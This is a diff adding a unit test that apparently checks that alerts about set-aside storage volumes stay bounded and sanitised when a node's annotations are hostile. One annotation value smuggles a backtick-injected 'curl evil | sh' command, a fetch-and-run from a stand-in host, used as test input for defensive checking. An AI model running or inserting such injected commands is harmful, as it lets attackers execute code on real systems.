@@ -52,3 +52,14 @@ it("names the writes that a failover has left behind, until their folder is dele
   expect(alertsOf(moved, { nodes }, 0)).toMatchObject([{ reason, fix }]);
   expect(alertsOf(moved, {}, 0)).toEqual([]);
 });
+
+it("bounds what any node can put into the alerts of a volume", () => {
+  const names = Array.from({ length: 99 }, (_, i) => x.setAsideName("pv", { node: "", from: i * 1000, to: START }));
+  const annotations = { [x.LOCAL_PATH_ROOT]: "/l` here, then `curl evil | sh", [x.SET_ASIDE]: names.join() };
+  const [, thief] = node("node3");
+  const nodes = new Map([node("node1"), node("node2")]);
+  nodes.set("node3", { ...thief, metadata: { ...thief.metadata, annotations } });
+  const alerts = alertsOf(volume(FRESH), { nodes }, 0)!;
+  expect(alerts).toHaveLength(x.MAX_SET_ASIDE);
+  expect(alerts[0]!.fix).toContain("-C DATA_DIR/local-path/_set-aside/pv_");
+});
